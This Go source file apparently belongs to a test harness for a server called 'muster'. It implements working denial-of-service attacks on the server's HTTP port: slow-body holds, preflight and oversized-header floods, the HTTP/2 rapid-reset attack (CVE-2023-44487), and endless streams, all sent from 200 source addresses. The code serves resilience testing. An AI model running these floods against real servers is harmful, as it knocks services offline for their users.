package attack

import (
	"bufio"
	"bytes"
	"context"
	"encoding/json"
	"errors"
	"fmt"
	"io"
	"net"
	"net/netip"
	"strings"
	"sync/atomic"
	"time"

	"golang.org/x/net/http2"
	"golang.org/x/net/http2/hpack"

	"muster/client"
	"muster/license"
	"muster/protocol"
)

// attacker is the process that attacks: it has a license key, as a thief of one
// does, and many addresses.
type attacker struct {
	key    license.LicenseKey
	ticket client.Ticket
	server netip.AddrPort

	did    atomic.Uint64 // connections, datagrams or records
	failed atomic.Uint64 // connections that were not to be had
	uses   uint64        // reported and acknowledged
}

// Report is what an attacker did.
type Report struct {
	Did    uint64
	Failed uint64
	Uses   uint64
}

// sources is how many addresses the attacker has.
const sources = 200

// source is one of the attacker's addresses.
func source(i int) netip.Addr { return netip.AddrFrom4([4]byte{10, 99, 1, byte(1 + i%sources)}) }

func (a *attacker) dial(ctx context.Context, i int) (net.Conn, error) {
	d := net.Dialer{Timeout: 2 * time.Second, LocalAddr: net.TCPAddrFromAddrPort(netip.AddrPortFrom(source(i), 0))}
	return d.DialContext(ctx, "tcp", a.server.String())
}

// Attack carries out the attack of that name, as a process of its own, until in
// ends; in begins with a line: the license key, and whom to attack. It prints
// "ready" when it begins and its Report at the end.
func Attack(name string, in io.Reader, out io.Writer) error {
	var text, target string
	if _, err := fmt.Fscanln(in, &text, &target); err != nil {
		return fmt.Errorf("attacker: expected a license key and an address: %w", err)
	}
	key, err := license.ParseLicenseKey(text)
	if err != nil {
		return err
	}
	a := &attacker{key: key}
	if a.server, err = netip.ParseAddrPort(target); err != nil {
		return err
	}
	ctx, cancel := context.WithCancel(context.Background())
	defer cancel()
	conn, err := client.Dial(ctx, key, protocol.UUID{}, client.Ticket{})
	if err != nil {
		return err
	}
	a.ticket = conn.Ticket()
	conn.Close()
	go func() {
		_, _ = io.Copy(io.Discard, in)
		cancel()
	}()
	for i := range attacks {
		if attacks[i].name == name {
			fmt.Fprintln(out, "ready")
			if err := attacks[i].run(ctx, a); err != nil {
				return fmt.Errorf("%s: %w", name, err)
			}
			return json.NewEncoder(out).Encode(Report{a.did.Load(), a.failed.Load(), a.uses})
		}
	}
	return fmt.Errorf("no attack %q", name)
}

// The next attacks are those of hostile pages and programs on the HTTP port [WEB-4].

// slowBodies begins requests as a device does, and never gets to their end.
func slowBodies(ctx context.Context, a *attacker) error {
	head := "POST / HTTP/1.1\r\nHost: muster\r\nContent-Type: application/octet-stream\r\nContent-Length: 1000\r\n\r\n"
	return a.hold(ctx, 1000, func(ctx context.Context, c net.Conn) {
		_, err := io.WriteString(c, head)
		for err == nil && ctx.Err() == nil {
			pause(ctx, time.Second)
			_, err = c.Write([]byte{1})
		}
	})
}

func preflights(ctx context.Context, a *attacker) error {
	ask := []byte("OPTIONS / HTTP/1.1\r\nHost: muster\r\nOrigin: https://example.com\r\nAccess-Control-Request-Method: POST\r\n\r\n")
	return pace(ctx, 2000, func(i int) error {
		go a.exchange(ctx, i, ask)
		return nil
	})
}

func giantHeaders(ctx context.Context, a *attacker) error {
	ask := []byte("POST / HTTP/1.1\r\nHost: muster\r\nCookie: " + strings.Repeat("x", 1<<20) + "\r\n\r\n")
	return pace(ctx, 200, func(i int) error {
		go a.exchange(ctx, i, ask)
		return nil
	})
}

// resets opens streams and resets each at once (CVE-2023-44487): the server has the work,
// and a limit of open streams is never reached.
func resets(ctx context.Context, a *attacker) error {
	const connections, perSecond = 50, 20_000
	return a.hold(ctx, connections, func(ctx context.Context, c net.Conn) {
		s, err := a.streams(c)
		if err != nil {
			return
		}
		_ = pace(ctx, perSecond/connections, func(i int) error {
			id := uint32(2*i + 1)
			return errors.Join(s.open(id), s.WriteRSTStream(id, http2.ErrCodeCancel), s.out.Flush())
		})
	})
}

func endlessStreams(ctx context.Context, a *attacker) error {
	const connections, streams = 100, 64
	return a.hold(ctx, connections, func(ctx context.Context, c net.Conn) {
		s, err := a.streams(c)
		for i := uint32(0); err == nil && ctx.Err() == nil; i++ {
			id := 2*(i%streams) + 1
			if i < streams {
				err = s.open(id)
			} else {
				pause(ctx, time.Second/streams)
			}
			err = errors.Join(err, s.WriteData(id, false, []byte{1}), s.out.Flush())
		}
	})
}

// streams are those of one connection of HTTP/2.
type streams struct {
	*http2.Framer
	a       *attacker
	out     *bufio.Writer
	request []byte // the header of a POST, compressed
}

// streams begins to speak HTTP/2; what the server says is read and not heeded.
func (a *attacker) streams(c net.Conn) (*streams, error) {
	go io.Copy(io.Discard, c)
	var request bytes.Buffer
	header := hpack.NewEncoder(&request)
	for _, f := range [][2]string{{":method", "POST"}, {":scheme", "http"}, {":path", "/"}, {":authority", "muster"}, {"content-type", "application/octet-stream"}} {
		if err := header.WriteField(hpack.HeaderField{Name: f[0], Value: f[1]}); err != nil {
			return nil, err
		}
	}
	out := bufio.NewWriter(c)
	s := &streams{http2.NewFramer(out, nil), a, out, request.Bytes()}
	_, err := out.WriteString(http2.ClientPreface)
	return s, errors.Join(err, s.WriteSettings(), s.WriteSettingsAck(), out.Flush())
}

// open begins a request whose body is to follow.
func (s *streams) open(id uint32) error {
	s.a.did.Add(1)
	return s.WriteHeaders(http2.HeadersFrameParam{StreamID: id, BlockFragment: s.request, EndHeaders: true})
}
